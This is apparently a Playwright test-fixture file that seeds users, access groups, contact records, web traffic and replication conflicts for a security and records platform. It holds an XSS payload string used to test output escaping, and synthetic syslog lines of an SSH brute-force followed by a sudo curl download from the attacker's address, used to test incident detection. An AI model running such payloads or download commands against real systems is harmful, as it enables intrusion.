// The people, data and events that tests begin with.

import { type APIRequestContext, expect } from "@playwright/test";
import type { Schema } from "../../src/api/client";
import type { Cluster } from "./cluster";
import { Codes, User } from "./people";

export const CONTACTS = "/v1/tenants/acme/tables/contacts/records";
/** A text that would add an element and run a script if a page took it for HTML. */
export const MARKUP = "<img/src=x/onerror=alert(1)>";

const NAMES = ["Grace Keller", "Noah Brandt", "Mia Rossi", "Liam Novak", "Emma Dubois", "Ravi Patel", "Yuki Sato"];
const CITIES = ["Bern", "Lyon", "Turin", "Graz", "Porto"];
const EVERYWHERE = { "holdfast-durability": "remote:2" };

export type World = Awaited<ReturnType<typeof populate>>;

export async function populate(cluster: Cluster, http: APIRequestContext) {
  const { login, password, totp } = cluster.first;
  const codes = new Codes(totp);
  const admin = await new User(http, cluster.url()).logIn(login, password, codes);
  await admin.ask("POST", "/v1/tenants", { name: "acme", continuity_class: 1 });
  const tina = await admin.hire("acme-tina", "Tina Vogel", { role: "tenant-admin" });
  const fields = [
    ...["name", "city", "phone"].map((name) => ({ name, kind: "text" })),
    { name: "visits", kind: "int" },
  ];
  for (const name of ["contacts", "payroll"])
    await tina.ask("POST", "/v1/tenants/acme/tables", { name, fields, history_days: 30, indexes: [["city"]] });
  const ines = await admin.hire("ines", "Ines Moreau", { role: "soc" });
  const sam = await admin.hire("sam", "Sam Okafor", { role: "soc" }, { role: "auditor" });
  const ann = await admin.hire("acme-ann", "Ann Weber", { role: "agent" }, { role: "auditor" }, { role: "soc" });
  const olga = await tina.hire("acme-olga", "Olga Lind");
  const carol = await tina.hire("acme-carol", "Carol Diaz");
  const group = (role: string, table: string) => ({
    owner: "acme-olga",
    roles: [{ role, tables: [table] }],
    purposes: ["support"],
    emergency_hours: 4,
  });
  await tina.ask("PUT", "/v1/access/concept", {
    groups: {
      billing: group("reader", "payroll"),
      sales: group("agent", "contacts"),
      support: group("reader", "contacts:name,city"),
    },
    needs: [],
    offices: { cto: [{ holder: "acme-olga" }] },
  });
  await tina.ask("PATCH", "/v1/access/people/acme-carol", { superior: "acme-olga" });
  for (const [index, name] of NAMES.entries()) {
    await ann.ask("PUT", `${CONTACTS}/c-${index}`, {
      fields: { name, city: CITIES[index % 5], phone: `+41 31 555 01${index}0`, visits: index * 3 },
    });
  }
  return { cluster, codes, admin, tina, ines, sam, ann, olga, carol };
}

export const syslog = (host: string, program: string, message: string, agoMs = 0) =>
  `<38>1 ${new Date(Date.now() - agoMs).toISOString()} ${host} ${program} 4711 - - ${message}`;

/** Returns the lines of failed logins over SSH, a second apart. */
export const guesses = (address: string, host: string, users: string[]) =>
  users.map((user, index) =>
    syslog(
      host,
      "sshd",
      `Failed password for ${user} from ${address} port ${40_000 + index} ssh2`,
      (users.length - index) * 1000,
    ),
  );

/** Waits for the incident of an address, and returns its id. */
export async function incidentOf({ ines }: World, address: string, severity = "high") {
  let id = "";
  await expect(async () => {
    const { incidents } = await ines.ask<Schema<"IncidentList">>(
      "GET",
      `/v1/incidents?entity=address:${address}&severity=${severity}`,
    );
    id = incidents[0]?.id ?? "";
    expect(id).toBeTruthy();
  }).toPass({ intervals: [200], timeout: 60_000 });
  return id;
}

/** Lets an address guess passwords until one works. Returns the incident's id. */
export function breakIn(world: World, address: string, host: string, users: string[]) {
  const user = users.at(-1);
  world.cluster.log([
    ...guesses(address, host, users),
    syslog(host, "sshd", `Accepted password for ${user} from ${address} port 40100 ssh2`),
    syslog(
      host,
      "sudo",
      `${user} : TTY=pts/0 ; PWD=/srv ; USER=root ; COMMAND=/usr/bin/curl -o /tmp/k http://${address}/k`,
    ),
  ]);
  return incidentOf(world, address, "critical");
}

/** Waits until a search finds so many events. */
export async function archived(user: User, query: string, count: number) {
  const found = async () =>
    (await user.ask<Schema<"JobView">>("POST", "/v1/events/search", { query, interval_ms: 1e15 })).rows;
  await expect.poll(found, { intervals: [250], timeout: 90_000 }).toEqual([{ start_ms: 0, count }]);
}

/** Sends 10,000 events of a web server, in waves over the last 20 hours. */
export async function traffic({ ines }: World) {
  const events = Array.from({ length: 10_000 }, (_, index) => ({
    time: Math.round(Date.now() - 60_000 - (index + 700 * Math.sin(index / 900) + 12 * Math.sin(index / 61)) * 7000),
    user: NAMES[(index * index) % 7]?.split(" ")[0],
    src_ip: `10.2.0.${((index * index) % 23) + 10}`,
    host: `shop-${(index % 3) + 1}`,
    message: `GET /orders/${index} ${index % 17 ? "200 OK" : "502 upstream timed out"}`,
  }));
  await ines.ask("POST", "/v1/events", events);
  await archived(ines, "host:shop-*", events.length);
}

/** Changes new records in two regions at once, until two writes have not seen each other. */
export async function conflict({ ann, cluster }: World, prefix: string): Promise<Schema<"ConflictView">> {
  for (let attempt = 1; attempt <= 100; attempt++) {
    const key = `${prefix}-${attempt}`;
    await ann.ask(
      "PUT",
      `${CONTACTS}/${key}`,
      { fields: { name: "Barbara Roth", city: "Bern", visits: 4 } },
      EVERYWHERE,
    );
    const move = (node: string, city: string) =>
      ann
        .at(cluster.url(node))
        .try("PATCH", `${CONTACTS}/${key}`, { set: { city } }, { "if-match": "*", ...EVERYWHERE });
    await Promise.all([move("eu-1", "Basel"), move("us-1", "Boston")]);
    const { conflicts } = await ann.ask<Schema<"ConflictList">>("GET", "/v1/tenants/acme/conflicts");
    const found = conflicts.find((conflict) => conflict.key === key);
    if (found) return found;
  }
  throw new Error("no two writes were concurrent");
}

export const wish = (user: User, group: string, why: string, draft = false) =>
  user.ask<Schema<"AccessView">>("POST", "/v1/access/requests", {
    group,
    purpose: "support",
    why,
    draft,
    until_ms: Date.now() + 30 * 86_400_000,
  });
